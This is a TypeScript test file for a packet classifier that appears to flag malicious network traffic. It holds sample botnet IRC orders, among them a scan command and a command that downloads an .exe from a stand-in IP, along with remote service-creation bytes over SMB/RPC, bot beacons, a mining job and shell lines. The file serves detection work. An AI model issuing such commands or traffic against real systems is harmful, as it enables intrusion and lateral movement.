import fc from 'fast-check';
import { expect, test } from 'vitest';
import { putClues } from '#actors/telemetry/capture/clues.ts';
import { speechAt } from '#actors/telemetry/capture/speech.ts';
import { CLUE } from '#proto/clues.ts';
import { PACKET, recordsOf, UNSEEN_REDIRECT } from '#proto/flow-batch.ts';

const SEED = 20_261_221;

/** Returns the names of the clues in a payload of which `kept` bytes were captured. */
const cluesOf = (payload: Uint8Array, kept = payload.length): readonly string[] => {
  const record = recordsOf(new Uint8Array(PACKET.size));
  const view = new DataView(payload.buffer, payload.byteOffset, payload.length);
  putClues(view, 0, kept, speechAt(view, 0, kept), record, 0);
  const clues = PACKET.get.clues(record, 0);
  return Object.entries(CLUE).flatMap(([name, bit]) => ((clues & bit) === 0 ? [] : [name]));
};
const said = (text: string, kept?: number): readonly string[] =>
  cluesOf(Uint8Array.from(Buffer.from(text, 'latin1')), kept);
const sent = (hex: string): readonly string[] =>
  cluesOf(Uint8Array.from(Buffer.from(hex.replaceAll(' ', ''), 'hex')));

test.each([
  [
    'POST /a8k2m4x9/in.php HTTP/1.1\r\nHost: shop.example\r\n',
    ['sends', 'madeUp', 'asks', 'reports'],
  ],
  ['POST /v1/events HTTP/1.1\r\nHost: 192.0.2.7:8080\r\n', ['sends', 'numbered', 'asks']],
  ['GET /pictures/cat.png HTTP/1.1\r\nHost: shop.example\r\n', ['harmless', 'asks', 'looks']],
  ['GET /setup.exe HTTP/1.1\r\nHost: shop.example\r\n', ['asks', 'fetches', 'looks']],
  // Hashes, versions and camel-case names do not count as random text.
  ['POST /7f3a9c0e1b2d/1.2.3/registerDevice2 HTTP/1.1\r\n', ['sends', 'asks']],
  // An open WordPress page sends such requests in the background.
  ['POST /wp-admin/admin-ajax.php HTTP/1.1\r\n', ['sends', 'asks']],
  // Random text in a query string may be a session id.
  ['POST /api?session=a8k2m4x9 HTTP/1.1\r\n', ['sends', 'asks']],
])('a web request tells what it is: %s', (text, clues) => {
  expect(said(text)).toEqual(clues);
});

/** The hash of what the first segment of a request fetches. */
const fetchOf = (request: string): number => {
  const record = recordsOf(new Uint8Array(PACKET.size));
  const view = recordsOf(Uint8Array.from(Buffer.from(request.slice(0, 1_448))));
  putClues(view, 0, view.byteLength, speechAt(view, 0, view.byteLength), record, 0);
  return PACKET.get.domainTail(record, 0);
};
const afterCookie = (bytes: number, range: string): string =>
  `GET /a HTTP/1.1\r\nCookie: ${'t'.repeat(bytes)}\r\nRange: bytes=${range}\r\n\r\n`;

test('requests fetch different things, however late they differ', () => {
  const signed = (id: number): string => `GET /a?${'t'.repeat(500)}&id=${id} HTTP/1.1\r\n\r\n`;
  expect(fetchOf(signed(1))).not.toBe(fetchOf(signed(2)));
  expect(fetchOf(afterCookie(1_000, '0-4'))).not.toBe(fetchOf(afterCookie(1_000, '5-9')));
});

test('what a request fetches is unknown if its range may be in the next segment', () => {
  expect(fetchOf(afterCookie(1_600, '0-4'))).toBe(0);
});

test('the target of a redirect is read behind long headers, as far as the segment goes', () => {
  const redirect = (bytes: number): string =>
    `HTTP/1.1 302 Found\r\nSet-Cookie: ${'t'.repeat(bytes)}\r\nLocation: /login\r\n\r\n`;
  expect(fetchOf(redirect(1_000))).toBe(fetchOf('GET /login HTTP/1.1\r\n\r\n'));
  expect(fetchOf(redirect(1_600))).toBe(UNSEEN_REDIRECT);
});

const DOS = 'MZ\x90\0\x03\0\0\0\x04\0\0\0\xff\xff\0\0\xb8\0';

test('a program is known by how it begins, right behind the headers of an answer as well', () => {
  expect(said(DOS)).toEqual(['program']);
  expect(said('\x7fELF\x02\x01\x01\0\0\0\0\0\0\0\0\0')).toEqual(['program']);
  expect(said(`HTTP/1.1 200 OK\r\nServer: a\r\n\r\n${DOS}`)).toEqual(['program']);
  expect(said('MZ is a band from somewhere')).toEqual([]);
  expect(said(`HTTP/1.1 200 OK\r\nServer: a\r\n\r\nText about ${DOS}`)).toEqual([]);
});

const MAP = `05000003 10000000 9c000000 02000000 84000000 00000300 ${'00'.repeat(36)} 0d`;

test.each([
  ['the endpoint mapper is asked for services', `${MAP} 81bb7a364498f135ad3298f0`, ['services']],
  ['... and for the names of a domain', `${MAP} 785734123412cdabef000123`, []],
  [
    'the management is bound',
    '05000b03 10000000 74000000 02000000 d016d016 00000000 01000000 00000100 99dc56958c82cf11a37e00aa',
    ['management'],
  ],
  [
    'its services are bound',
    '05000b03 10000000 74000000 02000000 d016d016 00000000 01000000 00000100 81bb7a364498f135ad3298f0',
    ['services', 'bindsServices'],
  ],
  ['one is added', '05000003 10000000 1c014c00 07000000 94000000 0000 0c00 0000', ['addsService']],
  ['it runs a method', '05000083 10000000 1c014c00 07000000 94000000 0400 1800 0000', ['runs']],
  ['it is asked a question', '05000083 10000000 1c014c00 07000000 94000000 0400 1400 0000', []],
])('remote control of Windows: %s', (_, hex, clues) => {
  expect(sent(hex)).toEqual(clues);
});

test('a client of a chat is known by its first words', () => {
  expect(said('NICK anna\r\nUSER anna 0 * :Anna\r\n')).toEqual(['chats']);
  expect(said('PASS word\r\nNICK anna\r\nUSER anna 0 * :Anna\r\n')).toEqual(['chats']);
  expect(said('USER anna\r\n')).toEqual([]);
  expect(said('PASS word\r\nQUIT\r\n')).toEqual([]);
  expect(said('NICKEL is a metal\r\n')).toEqual([]);
});

test('a pipe to the services of another host is known where the capture kept its name', () => {
  const pipe = Buffer.alloc(160);
  pipe.writeUInt32BE(156, 0);
  pipe.writeUInt32BE(0xfe534d42, 4);
  pipe.writeUInt16LE(5, 16);
  pipe.write('svcctl', 124, 'utf16le');
  expect(cluesOf(pipe)).toEqual(['services', 'bindsServices']);
  expect(cluesOf(pipe, 130)).toEqual([]);
  pipe.write('srvsvc', 124, 'utf16le');
  expect(cluesOf(pipe)).toEqual([]);
});

test('whatever is sent, and wherever the capture ended, it is read to its end and no further', () => {
  const begins = fc.constantFrom(
    'POST /',
    'HTTP/1.1 200 OK\r\n\r\n',
    'MZ',
    '\x05\0\0',
    '\x16\x03\x01',
    '\0\0',
  );
  fc.assert(
    fc.property(begins, fc.uint8Array({ maxLength: 300 }), fc.nat(300), (begin, rest, cut) => {
      const payload = Uint8Array.from([...Buffer.from(begin, 'latin1'), ...rest]);
      const kept = payload.slice(0, Math.min(cut, payload.length));
      expect(cluesOf(payload, kept.length)).toEqual(cluesOf(kept));
    }),
    { seed: SEED, numRuns: 400 },
  );
});

test.each([
  [':boss!x@y PRIVMSG #herd :.advscan lsass_445 150 3 0 -r\r\n'],
  [':irc.example 332 bot #herd :!download http://192.0.2.1/a.exe c:\\a.exe 1\r\n'],
  ['!* UDP 192.0.2.1 80 10 32 0 10\n'],
])('masters order their bots about in plain text: %s', (line) => {
  expect(said(line)).toEqual(['commands']);
});

test.each([
  [':anna!x@y PRIVMSG #cats :!weather berlin tomorrow\r\n'],
  [':anna!x@y PRIVMSG #cats :look at http://cats.example/1\r\n'],
  ['.. 192.0.2.1 is the address\r\n'],
])('people write other things: %s', (line) => {
  expect(said(line)).toEqual([]);
});

/** A ClientHello with these extensions. */
const hello = (extensions: string): string => {
  const body = `0303 ${'ab'.repeat(32)} 00 0002 1301 01 00 ${extensions}`.replaceAll(' ', '');
  const bytes = (n: number, digits: number): string => n.toString(16).padStart(digits, '0');
  const length = body.length / 2;
  return `160301 ${bytes(length + 4, 4)} 01 ${bytes(length, 6)} ${body}`;
};

test('a TLS client says whom it wants to talk with, or does not', () => {
  const named = hello('00 0d 0000 0009 0007 00 0004 61622e63'.slice(3));
  const nameless = hello('0a 000a 0006 0004 001d 0017');
  expect(sent(nameless)).toEqual(['hello', 'nameless']);
  expect(sent(named)).toEqual(['hello']);
  // The server name may be in the part that the capture cut off.
  const whole = Uint8Array.from(Buffer.from(nameless.replaceAll(' ', ''), 'hex'));
  expect(cluesOf(whole, 40)).toEqual(['hello']);
});

const SMB = `00000080 fe534d42 4000 0000 00000000`;
/** An SMB 2 message with this command and body. */
const share = (command: string, body: string): string =>
  `${SMB} ${command} 0100 ${'00'.repeat(48)} ${body}`;
const wide = (text: string): string => Buffer.from(text, 'utf16le').toString('hex');
/** An RPC call to the Windows service manager. Operation 12 creates a service, and 16 opens one. */
const call = (operation: string): string =>
  `05000003 10000000 1c014c00 07000000 94000000 0000 ${operation} 0000`;

test.each([
  [
    'a share of administrators',
    share('0300', `0900 0000 4800 2000 ${wide('\\\\h\\ADMIN$')}`),
    ['adminShare'],
  ],
  ['any other share', share('0300', `0900 0000 4800 2000 ${wide('\\\\h\\files')}`), []],
  [
    'the pipe of the services',
    share('0500', `3900 ${'00'.repeat(54)} ${wide('svcctl')}`),
    ['services', 'bindsServices'],
  ],
  [
    'a service that is added over it',
    share('0900', `3100 ${'00'.repeat(46)} ${call('0c00')}`),
    ['addsService'],
  ],
  [
    '... or in one message',
    share('0b00', `3900 ${'00'.repeat(54)} ${call('0c00')}`),
    ['addsService'],
  ],
  ['a service that is opened', share('0900', `3100 ${'00'.repeat(46)} ${call('1000')}`), []],
])('remote control over a share: %s', (_, hex, clues) => {
  expect(sent(hex)).toEqual(clues);
});

test('a login to the remote management by password is known by its first message', () => {
  const login = (way: string): readonly string[] =>
    said(`POST /wsman HTTP/1.1\r\nHost: 192.0.2.1:5985\r\nAuthorization: ${way}\r\n\r\n`);
  expect(login('Negotiate TlRMTVNTUAABAAAA')).toContain('remoteShell');
  expect(login('Kerberos YIIHZwYJKoZIhvcSAQICAQ')).not.toContain('remoteShell');
});

test('a letter that tells of a machine, its user and its system is known, one about lunch is not', () => {
  const letter = (text: string): readonly string[] => said(`Subject: a\r\n\r\n${text}`);
  expect(letter('User Name: anna<br>Computer Name: PC-7<br>OSFullName: Windows')).toEqual([
    'tells',
  ]);
  expect(letter('User Name: anna, and the computer is slow')).toEqual([]);
});

test('a short folder with a long question says nothing of what is wanted', () => {
  expect(said(`GET /n8ba/?a=${'x1'.repeat(30)} HTTP/1.1\r\n`)).toContain('opaque');
  expect(said('GET /news/?page=2 HTTP/1.1\r\n')).not.toContain('opaque');
  // Ad networks use such URLs for cookie syncing.
  expect(said(`GET /sync/?a=${'x1'.repeat(30)} HTTP/1.1\r\n`)).not.toContain('opaque');
  expect(said(`GET /news/today?a=${'x1'.repeat(30)} HTTP/1.1\r\n`)).not.toContain('opaque');
});

test('the first version of shares is heard as well', () => {
  const old = (command: string, body: string): readonly string[] =>
    sent(`00000080 ff534d42 ${command} ${'00'.repeat(27)} ${'00'.repeat(50)} ${body}`);
  expect(old('a2', wide('\\svcctl'))).toEqual(['services', 'bindsServices']);
  expect(old('a2', wide('\\srvsvc'))).toEqual([]);
  expect(old('25', call('0c00'))).toEqual(['addsService']);
  expect(old('2e', call('0c00'))).toEqual([]);
});

test.each([
  ['EHLO pc.example\r\n'],
  ['REGISTER sip:a.example SIP/2.0\r\n'],
  ['\x10\x12\0\x04MQTT\x04\x02\0\x3c\0\x06device'],
])('a client of a known service says so at any port: %s', (text) => {
  expect(said(text)).toEqual(['hello']);
});

test('a bot tells first what it has taken', () => {
  expect(said('ping|A1|PC-7|anna|Microsoft Windows 10 Pro|64-bit|')).toEqual(['tells']);
  expect(said('anna|Windows 10 is slow')).toEqual([]);
  // The same report can come as lines after a length prefix.
  expect(said('\x30\0\0\0pcname=PC-7\r\nos=10.0 x64\r\nrights=admin\r\n')).toEqual(['tells']);
  expect(said('\x30\0\0\0pcname=PC-7\r\nos=10.0 x64\r\nversion=2\r\n')).toEqual([]);
});

test('work for a host that mines coins is an order, and other objects are not', () => {
  expect(said('{"jsonrpc":"2.0","method":"job","params":{"blob":"0e0e"}}')).toEqual(['commands']);
  expect(said('{"jsonrpc":"2.0","method":"eth_call","params":[]}')).toEqual([]);
});

test('a line for the shell of a system is an order, and a text about it is not', () => {
  expect(said('cmd /c echo hello\r\nmkdir a')).toEqual(['commands']);
  expect(said('curl -s -o a.pdf http://a.example/s\r\n')).toEqual(['commands']);
  expect(said('cmd is a key on some keyboards')).toEqual([]);
  expect(said('curly hair, and https://a.example/')).toEqual([]);
});

test('the number of a server is known where the capture ends in it', () => {
  const put = 'PUT /0A1B HTTP/1.1\r\nHost: 192.0.2.77';
  expect(said(put, put.length - 2)).toContain('numbered');
  expect(said('PUT /0A1B HTTP/1.1\r\nHost: 192.0.2.example\r\n')).not.toContain('numbered');
});

test('a program that is written to a share is known behind the header', () => {
  const program = '4d5a9000 03000000 04000000 ffff0000';
  expect(sent(share('0900', `3100 ${'00'.repeat(46)} ${program}`))).toEqual(['program']);
});
